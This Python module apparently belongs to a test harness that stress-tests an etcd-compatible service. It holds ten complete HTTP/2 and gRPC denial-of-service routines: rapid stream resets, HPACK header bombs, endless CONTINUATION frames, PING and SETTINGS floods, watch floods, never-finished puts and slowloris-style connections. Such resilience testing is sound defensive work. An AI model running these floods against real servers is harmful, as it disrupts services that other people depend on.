"""Attacks on the etcd service that use abusive HTTP/2 frames or never read their responses."""

from __future__ import annotations

import contextlib
import itertools
import struct
import threading

import hpack

from attacks.connections import ConnectionSet
from attacks.etcd import ALL_KEYS_REQUEST, RANGE_END, RANGE_START
from attacks.target import AttackTarget
from harness.etcd_cluster import PUT, RANGE, WATCH
from harness.raw_http2 import DATA, END_HEADERS, END_STREAM, HEADERS, PREFACE, SETTINGS, RawGrpcConnection, http2_frame
from quorate.net.wire.etcd import etcd_pb2 as pb

RST_STREAM, PING, CONTINUATION = 3, 6, 9
CANCEL = struct.pack(">I", 8)


def streams_reset(target: AttackTarget) -> None:
    """Send 1 MB of range requests that are each reset immediately, on one new connection after another."""
    template = RawGrpcConnection(target.endpoint, RANGE)
    headers = template.headers
    message = struct.pack(">BI", 0, ALL_KEYS_REQUEST.ByteSize()) + ALL_KEYS_REQUEST.SerializeToString()
    parts, size = [], 0
    for stream in itertools.count(1, 2):
        part = http2_frame(HEADERS, END_HEADERS, stream, headers) + http2_frame(DATA, END_STREAM, stream, message)
        parts.append(part + http2_frame(RST_STREAM, 0, stream, CANCEL))
        size += len(parts[-1])
        if size > 1 << 20:
            break
    flood = b"".join(parts)
    target.wait_for_start()
    while True:
        with contextlib.suppress(OSError):
            connection = RawGrpcConnection(target.endpoint, RANGE)
            connection.socket.sendall(flood)
            connection.socket.close()
            target.record("connection")


def watches_at_once(target: AttackTarget) -> None:
    """Open 9,000 watches in one burst, on one new connection after another."""
    watch = pb.WatchRequest(
        create_request=pb.WatchCreateRequest(key=RANGE_START, range_end=RANGE_END)
    ).SerializeToString()
    _flood_watches(target, watch)


def watches_from_the_first_revision(target: AttackTarget) -> None:
    """Open 9,000 watches that request the entire history."""
    create = pb.WatchCreateRequest(key=RANGE_START, range_end=RANGE_END, start_revision=1, prev_kv=True)
    _flood_watches(target, pb.WatchRequest(create_request=create).SerializeToString())


def _flood_watches(target: AttackTarget, watch: bytes) -> None:
    """Repeatedly open a connection with 9,000 watches, and close it after two seconds."""
    target.wait_for_start()
    while True:
        with contextlib.suppress(OSError):
            connection = RawGrpcConnection(target.endpoint, WATCH)
            target.record("connection")
            connection.request(*[watch] * 9_000, end_stream=False)
            threading.Event().wait(2.0)
            connection.socket.close()


def unread_responses(target: AttackTarget) -> None:
    """Request all keys (12 MB) 100 times from each of 50 clients, and never read the responses."""
    target.wait_for_start()
    connections = []
    for _ in range(50):
        with contextlib.suppress(OSError):
            connections.append(RawGrpcConnection(target.endpoint, RANGE))
            target.record("connection")
            connections[-1].request(*[ALL_KEYS_REQUEST.SerializeToString()] * 100)
    threading.Event().wait()


def header_bombs(target: AttackTarget) -> None:
    """Send 16 KB header blocks that expand to 48 MB: one 4 KB header and 12,000 references to it."""
    encoder = hpack.Encoder()
    first = encoder.encode([("x-bomb", "x" * 4000)])
    block = first + encoder.encode([("x-bomb", "x" * 4000)]) * 12_000
    target.wait_for_start()
    while True:
        with contextlib.suppress(OSError):
            connection = RawGrpcConnection(target.endpoint, RANGE)
            for stream in range(1, 200, 2):
                connection.socket.sendall(http2_frame(HEADERS, END_HEADERS | END_STREAM, stream, block))
            connection.socket.close()
            target.record("connection")


def endless_headers(target: AttackTarget) -> None:
    """Send an endless header block in 16 KB CONTINUATION frames."""
    encoder = hpack.Encoder()
    header_block = encoder.encode([(f"x-{number}", "y" * 100) for number in range(150)], huffman=False)[:16_000]
    target.wait_for_start()
    while True:
        with contextlib.suppress(OSError):
            connection = RawGrpcConnection(target.endpoint, RANGE)
            connection.socket.sendall(http2_frame(HEADERS, 0, 1, header_block))
            for _ in range(10_000):
                connection.socket.sendall(http2_frame(CONTINUATION, 0, 1, header_block))
        target.record("connection")


def pings_and_settings(target: AttackTarget) -> None:
    """Send a flood of PING and SETTINGS frames, and never read the acknowledgements."""
    flood = (http2_frame(PING, 0, 0, bytes(8)) + http2_frame(SETTINGS, 0, 0, b"")) * 20_000
    target.wait_for_start()
    while True:
        with contextlib.suppress(OSError):
            connection = RawGrpcConnection(target.endpoint, RANGE)
            connection.socket.settimeout(1.0)
            connection.socket.sendall(flood)
            connection.socket.close()
        target.record("connection")


def messages_byte_by_byte(target: AttackTarget) -> None:
    """Send the start of a 1 MB put in DATA frames of one byte each."""
    connection = RawGrpcConnection(target.endpoint, PUT)
    headers = connection.headers
    message = pb.PutRequest(key=b"k", value=b"v" * 1_000_000).SerializeToString()
    message = struct.pack(">BI", 0, len(message)) + message
    flood = b"".join([http2_frame(DATA, 0, 1, message[i : i + 1]) for i in range(60_000)])
    target.wait_for_start()
    while True:
        with contextlib.suppress(OSError):
            connection = RawGrpcConnection(target.endpoint, PUT)
            connection.socket.sendall(http2_frame(HEADERS, END_HEADERS, 1, headers) + flood)
            connection.socket.close()
            target.record("connection")


def messages_in_halves(target: AttackTarget) -> None:
    """Start 8 puts of 1 MB from each of 200 clients, and never finish them."""
    partial_message = struct.pack(">BI", 0, 1_000_000) + bytes(900_000)
    frames = [partial_message[offset : offset + 16_000] for offset in range(0, len(partial_message), 16_000)]
    target.wait_for_start()
    connections = []
    for _ in range(200):
        with contextlib.suppress(OSError):
            connections.append(connection := RawGrpcConnection(target.endpoint, PUT))
            for stream in range(1, 17, 2):
                headers_frame = http2_frame(HEADERS, END_HEADERS, stream, connection.headers)
                connection.socket.sendall(
                    headers_frame + b"".join(http2_frame(DATA, 0, stream, frame) for frame in frames)
                )
            target.record("connection")
    threading.Event().wait()


def slow_clients(target: AttackTarget) -> None:
    """Send the connection preface slowly, one byte at a time, on 2,000 connections."""
    target.wait_for_start()
    connections = ConnectionSet(target, 2_000)
    while True:
        for byte in PREFACE[:-1]:
            connections.broadcast(bytes([byte]))
            threading.Event().wait(0.3)
        connections = ConnectionSet(target, 2_000)


ATTACKS = (
    streams_reset,
    watches_at_once,
    watches_from_the_first_revision,
    unread_responses,
    header_bombs,
    endless_headers,
    pings_and_settings,
    messages_byte_by_byte,
    messages_in_halves,
    slow_clients,
)
